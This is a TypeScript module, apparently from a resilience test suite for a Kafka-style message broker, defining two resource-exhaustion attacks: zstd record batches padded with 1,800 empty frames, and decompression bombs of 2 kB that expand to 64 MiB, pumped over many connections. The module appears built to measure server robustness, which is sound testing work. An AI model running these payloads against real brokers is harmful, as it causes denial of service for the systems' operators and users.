import { zstdCompressSync } from "node:zlib";
import { setTimeout as sleep } from "node:timers/promises";
import { crc32c } from "@sordini/base";
import { BatchBuilder, type Compression } from "@sordini/records";
import { type Attack, isOver, type Target } from "./attack.ts";
import { methods, produceRequest } from "./methods.ts";
import { openConnections } from "./raw-client.ts";

// Attacks with valid record batches that cost far more to process than their size suggests.

const mebibyte = 1 << 20;
const emptyFrame = Buffer.from("28b52ffd2000010000", "hex");

export const tinyFrames: Attack = {
  name: "tiny-frames",
  description:
    "16 KiB zstd batches, each with one frame that holds a record and 1,800 empty frames",
  goodValueBytes: 48 << 10,
  run: (target) => {
    const frames = Buffer.concat(Array.from({ length: 1800 }, () => emptyFrame));
    const batch = zstdBatch("x", (bytes) => Buffer.concat([zstdCompressSync(bytes), frames]));
    return produceEach(target, { batch, connections: 4, perRequest: 64 });
  },
};

export const decompressionBombs: Attack = {
  name: "decompression-bombs",
  description: "30 connections send 2 kB zstd batches that decompress to 64 MiB",
  goodValueBytes: 48 << 10,
  run: (target) => {
    const value = Buffer.alloc(64 * mebibyte - 1024);
    const batch = zstdBatch(value, (bytes) => zstdCompressSync(bytes));
    return produceEach(target, { batch, connections: 30, perRequest: 1 });
  },
};

function zstdBatch(value: Uint8Array | string, compress: (bytes: Uint8Array) => Uint8Array) {
  const builder = new BatchBuilder({ bytesMax: 65 * mebibyte });
  builder.append({ value }, Date.now());
  const compression: Compression = {
    compress: (_, bytes) => compress(bytes),
    decompress: (_, bytes) => bytes,
  };
  return builder.build({ crc32c, compressWith: { codec: "zstd", compression } });
}

/** Sends produce requests on every connection, each as soon as the previous one has a response. */
async function produceEach(
  target: Target,
  options: {
    readonly batch: Uint8Array;
    readonly connections: number;
    readonly perRequest: number;
  },
): Promise<string> {
  const connections = await openConnections(target.client, options.connections);
  const batches = Buffer.concat(Array.from({ length: options.perRequest }, () => options.batch));
  const parts = target.partitions.slice(0, 1).map((partition) => ({ partition, batches }));
  let [sent, responded] = [0, 0];
  const pump = async (connection: (typeof connections)[number]): Promise<void> => {
    const call = connection.call(methods.produce);
    while (call.isOpen && !isOver(target)) {
      const before = call.receivedBytes;
      await call.send(produceRequest(++sent, parts, target.topicId));
      while (call.isOpen && call.receivedBytes === before && !isOver(target)) await sleep(2);
      if (call.receivedBytes > before) responded++;
    }
  };
  await Promise.all(connections.map(pump));
  const description = `${options.perRequest} batches of ${options.batch.length} bytes`;
  return `${sent} requests of ${description}, ${responded} responses`;
}

export const batchAttacks: readonly Attack[] = [tinyFrames, decompressionBombs];
